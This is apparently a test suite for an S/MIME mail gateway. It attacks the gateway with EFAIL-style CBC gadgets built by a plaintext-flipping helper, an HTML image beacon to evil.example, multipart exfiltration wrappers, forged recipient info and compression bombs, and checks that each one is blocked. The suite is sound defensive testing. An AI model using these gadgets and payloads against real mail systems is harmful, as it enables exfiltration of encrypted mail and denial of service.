/** Hostile S/MIME against a running gateway: what is decrypted, for whom, and what the reader gets. */
import assert from 'node:assert/strict';
import { X509Certificate } from 'node:crypto';
import { readFileSync } from 'node:fs';
import { join } from 'node:path';
import { after, before, describe, it } from 'node:test';
import { deflateSync } from 'node:zlib';
import type { CapturedMail } from '#test/support/gateway/mail-catcher.ts';
import { submit } from '#test/support/gateway/submit.ts';
import { until } from '#test/support/gateway/until.ts';
import { readByPython } from '#test/support/mail-reader.ts';
import {
  alice,
  bob,
  carol,
  getStatus,
  pkcs7,
  shownText,
  statusLine,
  type ThreatStage,
  threatStage,
} from './threat-stage.ts';

let stage: ThreatStage;
before(async () => {
  stage = await threatStage();
});
after(() => stage?.remove());

const BEACON = '<img src="http://evil.example/';
const HTML = `Content-Type: text/html; charset=utf-8\r\n\r\n<p>secret plans</p>${BEACON}secret"><script>steal()</script>\r\n`;

/** The offset of the first block of a CBC ciphertext, which follows the algorithm's OID and the IV. */
function ivOffset(der: Buffer): number {
  const oid = Buffer.from('060960864801650304012a0410', 'hex'); // aes256-CBC, then OCTET STRING of 16
  return der.indexOf(oid) + oid.length;
}

/** Changes known plaintext at `offset` (a multiple of 16) by changing the block before it. */
function flipPlaintext(der: Buffer, offset: number, known: string, wanted: string): Buffer {
  const out = Buffer.from(der);
  const iv = ivOffset(der);
  // After the IV: [0] IMPLICIT with a two- or three-byte length (definite, as -outform DER writes for small content).
  const header =
    offset === 0
      ? 0
      : out[iv + 16] === 0x80 && (out[iv + 17] ?? 0) > 0x80
        ? (out[iv + 17] ?? 0) - 0x80 + 2
        : 2;
  const previousBlock = offset === 0 ? iv : iv + 16 + header + offset - 16;
  for (let i = 0; i < 16; i++) {
    out[previousBlock + i] = (out[previousBlock + i] ?? 0) ^ known.charCodeAt(i) ^ wanted.charCodeAt(i);
  }
  return out;
}

describe('content in CBC mode (EFAIL)', () => {
  it('decrypted HTML without a signature is disarmed, and the status says why', async () => {
    const mail = await stage.incoming({
      id: 't1-html',
      entity: pkcs7(stage.encrypt(HTML), 'enveloped-data'),
    });
    const { texts, files } = readByPython([Buffer.from(mail.text, 'latin1')])[0]!;
    assert.match(texts.join(), /disabled links, remote images and active content.*secret plans/s);
    assert.doesNotMatch(texts.join(), /<img|<script|src="http|evil\.example/);
    const original = Buffer.from(HTML.slice(HTML.indexOf('<p>'))).toString('base64');
    assert.deepEqual(
      files.map(({ name, content }) => ({ name, content })),
      [{ name: 'original.html.txt', content: original }],
    );
    assert.match(mail.text, /converted=disarmed/);
    assert.equal(getStatus(mail), 'decrypted');
    assert.match(mail.text.replace(/\r\n[ \t]/g, ' '), /does not protect against tampering/);
    const spoolId = /^X-Sealgate-Status:[\s\S]*?\bid=([^;\s]+)/m.exec(mail.text)?.[1];
    await until(
      async () =>
        JSON.stringify(await stage.gateway.admin.query('mails.get', { spoolId })).includes('HTML disarmed'),
      30_000,
      () => 'the trace does not record it',
    );
  });

  it('HTML that is signed inside the encryption is left unchanged', async () => {
    const signed = pkcs7(stage.sign(HTML), 'signed-data');
    const mail = await stage.incoming({
      id: 't1-signed',
      entity: pkcs7(stage.encrypt(signed), 'enveloped-data'),
    });
    assert.equal(getStatus(mail), 'decrypted-verified');
    assert.ok(shownText(mail).includes(BEACON));
  });

  it('HTML with authenticated encryption (AES-GCM) is left unchanged', async () => {
    const mail = await stage.incoming({
      id: 't1-gcm',
      entity: pkcs7(stage.encrypt(HTML, ['alice.pem'], '-aes-256-gcm'), 'authEnveloped-data'),
    });
    assert.equal(getStatus(mail), 'decrypted');
    assert.ok(shownText(mail).includes(BEACON));
  });

  it('a CBC gadget in the MIME header makes the content unreadable, so it is not delivered decrypted', async () => {
    const plain = 'Content-Type: text/plain\r\n\r\nsecret plans of the company\r\n';
    const gadget = flipPlaintext(
      stage.encrypt(plain),
      16,
      plain.slice(16, 32),
      'xt/html\r\n\r\n<img '.slice(0, 16),
    );
    const mail = await stage.incoming({ id: 't1-gadget', entity: pkcs7(gadget, 'enveloped-data') });
    const visibleText = shownText(mail);
    assert.doesNotMatch(visibleText, /<img|secret plans/);
    assert.equal(getStatus(mail), 'not-opened');
  });

  it('an image tag that a CBC gadget injects into the HTML body is removed', async () => {
    const plain = `Content-Type: text/html\r\n\r\n<p>0123456789abcdef0123456789abcdef0123456789abcdefsecret plans</p>\r\n`;
    const gadget = flipPlaintext(stage.encrypt(plain), 64, plain.slice(64, 80), '<img src="//e.x/');
    const mail = await stage.incoming({ id: 't1-body', entity: pkcs7(gadget, 'enveloped-data') });
    assert.equal(getStatus(mail), 'decrypted');
    const { texts, files } = readByPython([Buffer.from(mail.text, 'latin1')])[0]!;
    assert.doesNotMatch(texts.join(), /<img|src="|\/\/e\.x/);
    assert.deepEqual(
      files.map(({ type }) => type),
      ['text/plain'],
    );
  });
});

describe('direct exfiltration', () => {
  function assertOnlyAttached({ text }: CapturedMail): void {
    const { texts, files } = readByPython([Buffer.from(text, 'latin1')])[0]!;
    assert.doesNotMatch(texts.join(), /secret plans|<img/);
    const file = files.find(({ name }) => name === 'decrypted-message.txt');
    assert.match(Buffer.from(file?.content ?? '', 'base64').toString(), /secret plans/);
  }

  it("an encrypted part among an attacker's HTML parts is not decrypted into it", async () => {
    const part = pkcs7(stage.encrypt('Content-Type: text/plain\r\n\r\nsecret plans\r\n'), 'enveloped-data');
    const html = (text: string): string => `--m\r\nContent-Type: text/html\r\n\r\n${text}\r\n`;
    const mail = await stage.incoming({
      id: 't2',
      entity: `Content-Type: multipart/mixed; boundary=m\r\n\r\n${html(BEACON)}--m\r\n${part}\r\n${html('">')}--m--\r\n`,
    });
    assertOnlyAttached(mail);
    assert.equal(getStatus(mail), 'decrypted');
    const { texts } = readByPython([Buffer.from(mail.text, 'latin1')])[0]!;
    assert.match(texts.join(), /Encrypted content from this message is attached: decrypted-message\.txt\./);
  });

  it('an encrypted part nested below a signed part is not decrypted into it either', async () => {
    const part = pkcs7(stage.encrypt('Content-Type: text/plain\r\n\r\nsecret plans\r\n'), 'enveloped-data');
    const mixed = `Content-Type: multipart/mixed; boundary=m\r\n\r\n--m\r\nContent-Type: text/html\r\n\r\n${BEACON}\r\n--m\r\n${part}\r\n--m--\r\n`;
    const mail = await stage.incoming({ id: 't2-signed', entity: pkcs7(stage.sign(mixed), 'signed-data') });
    assertOnlyAttached(mail);
  });
});

describe("someone else's ciphertext", () => {
  const SECRET = 'Content-Type: text/plain\r\n\r\nonly for carol\r\n';

  it('is not decrypted if it is encrypted to carol and sent to alice', async () => {
    const mail = await stage.incoming({
      id: 't3',
      entity: pkcs7(stage.encrypt(SECRET, ['carol.pem']), 'enveloped-data'),
    });
    assert.equal(getStatus(mail), 'not-opened');
    assert.ok(!shownText(mail).includes('only for carol'));
  });

  it('is decrypted for each of two recipients only with that recipient’s own key', async () => {
    const entity = pkcs7(stage.encrypt(SECRET, ['carol.pem']), 'enveloped-data');
    const mail = `From: ${bob}\r\nTo: ${alice}, ${carol}\r\nSubject: t3\r\nMessage-ID: <t3-both@threats.example>\r\nDate: Mon, 23 Nov 2026 10:00:00 +0000\r\nMIME-Version: 1.0\r\n${entity}`;
    await submit(stage.gateway.outsidePort, { from: bob, to: [alice, carol], mail });
    const waitForCopy = (address: string) =>
      stage.gateway.arrival(address, (m) => m.text.includes('<t3-both@threats.example>'));
    const carolCopy = await waitForCopy(carol);
    const aliceCopy = await waitForCopy(alice);
    assert.match(shownText(carolCopy), /only for carol/);
    assert.deepEqual(carolCopy.recipients, [carol]);
    assert.equal(getStatus(aliceCopy), 'not-opened');
    assert.ok(!shownText(aliceCopy).includes('only for carol'));
  });

  it("is not decrypted with a RecipientInfo forged to name alice's certificate", async () => {
    const readSerial = (name: string): Buffer => {
      const pem = readFileSync(join(stage.partner.folder, name));
      return Buffer.from(new X509Certificate(pem).serialNumber, 'hex');
    };
    const carolSerial = readSerial('carol.pem');
    const aliceSerial = readSerial('alice.pem');
    assert.equal(carolSerial.length, aliceSerial.length, 'the serial numbers have the same length');
    const der = stage.encrypt(SECRET, ['carol.pem']);
    const offset = der.indexOf(carolSerial);
    assert.ok(offset > 0);
    aliceSerial.copy(der, offset);
    const mail = await stage.incoming({ id: 't3-forged', entity: pkcs7(der, 'enveloped-data') });
    assert.equal(getStatus(mail), 'not-opened');
    assert.ok(!shownText(mail).includes('only for carol'));
  });

  it('is never decrypted when sent from inside, so no plaintext can be sent outside', async () => {
    const entity = pkcs7(stage.encrypt(SECRET, ['carol.pem']), 'enveloped-data');
    const mail = `From: ${carol}\r\nTo: ${bob}\r\nSubject: t3-out\r\nMessage-ID: <t3-out@threats.example>\r\nDate: Mon, 23 Nov 2026 10:00:00 +0000\r\nMIME-Version: 1.0\r\n${entity}`;
    await submit(stage.gateway.insidePort, { from: carol, to: [bob], mail });
    const outgoing = await stage.gateway.arrival(bob, (m) => m.text.includes('t3-out'));
    assert.ok(!shownText(outgoing).includes('only for carol'));
  });
});

describe('failures that must be indistinguishable', () => {
  it('a wrong key, wrong padding and altered content produce identical output', async () => {
    const plain = 'Content-Type: text/plain\r\n\r\nthe plaintext\r\n';
    const encryptAndTamper = (change: (der: Buffer) => void): Buffer => {
      const der = stage.encrypt(plain);
      change(der);
      return der;
    };
    const encryptedKeyAt = (der: Buffer): number =>
      der.indexOf(Buffer.from('06092a864886f70d010101', 'hex')) + 40; // rsaEncryption, then the key
    const variants = {
      'other-key': stage.encrypt(plain, ['carol.pem']),
      'wrong-padding': encryptAndTamper((der) => {
        const offset = encryptedKeyAt(der);
        der[offset] = (der[offset] ?? 0) ^ 0x55;
      }),
      'wrong-padding-2': encryptAndTamper((der) =>
        der.fill(0x42, encryptedKeyAt(der), encryptedKeyAt(der) + 64),
      ),
      // Flips the last byte of the second-to-last block, which makes the padding length exceed 16 in every run.
      'wrong-content-padding': encryptAndTamper((der) => {
        der[der.length - 17] = (der[der.length - 17] ?? 0) ^ 0xff;
      }),
    };
    const lines = new Set<string>();
    for (const [name, der] of Object.entries(variants)) {
      const mail = await stage.incoming({ id: `t32-${name}`, entity: pkcs7(der, 'enveloped-data') });
      assert.ok(!shownText(mail).includes('the plaintext'), name);
      lines.add(statusLine(mail));
    }
    assert.equal(lines.size, 1, [...lines].join('\n'));
    assert.deepEqual(
      stage.gateway.delivered.filter((mail) => mail.recipients.includes(bob) && mail.text.includes('<t32-')),
      [],
      'no notice to the sender',
    );
  });
});

/** DER of one element. */
function derElement(tag: number, ...content: Buffer[]): Buffer {
  const body = Buffer.concat(content);
  const length = body.length < 128 ? Buffer.from([body.length]) : Buffer.from([0x84, 0, 0, 0, 0]);
  if (body.length >= 128) length.writeUInt32BE(body.length, 1);
  return Buffer.concat([Buffer.from([tag]), length, body]);
}

const oid = (hex: string): Buffer => derElement(0x06, Buffer.from(hex, 'hex'));
const ID_DATA = oid('2a864886f70d010701');

/** CompressedData (RFC 3274). */
function buildCompressed(content: Buffer): Buffer {
  const zlib = derElement(0x30, oid('2a864886f70d0109100308'));
  const inside = derElement(0x30, ID_DATA, derElement(0xa0, derElement(0x04, deflateSync(content))));
  const body = derElement(0x30, derElement(0x02, Buffer.from([0])), zlib, inside);
  return derElement(0x30, oid('2a864886f70d0109100109'), derElement(0xa0, body));
}

describe('decompression bombs', () => {
  it("one that exceeds a message's budget is not unpacked, the process survives, and the next message arrives", async () => {
    const header = Buffer.from('Content-Type: text/plain\r\n\r\n');
    const bomb = buildCompressed(Buffer.concat([header, Buffer.alloc(520 * 1024 * 1024, 0x41)]));
    const [mail, neighbour] = await Promise.all([
      stage.incoming({ id: 't24', entity: pkcs7(bomb, 'compressed-data') }),
      stage.incoming({ id: 't24-neighbour', entity: 'Content-Type: text/plain\r\n\r\nhello\r\n' }),
    ]);
    assert.ok(mail.raw.length < 2 * 1024 * 1024, `${mail.raw.length} bytes`);
    assert.match(neighbour.text, /hello/);
    assert.doesNotMatch(stage.gateway.output(), /process ended/);
  });

  it('twelve nested layers of compression are not unpacked to the end, and the process survives', async () => {
    let entity = 'Content-Type: text/plain\r\n\r\ndeep\r\n';
    for (let i = 0; i < 12; i++) entity = pkcs7(buildCompressed(Buffer.from(entity)), 'compressed-data');
    const mail = await stage.incoming({ id: 't24-nested', entity });
    assert.doesNotMatch(mail.text, /\r\n\r\ndeep/);
    assert.doesNotMatch(stage.gateway.output(), /process ended/);
  });
});
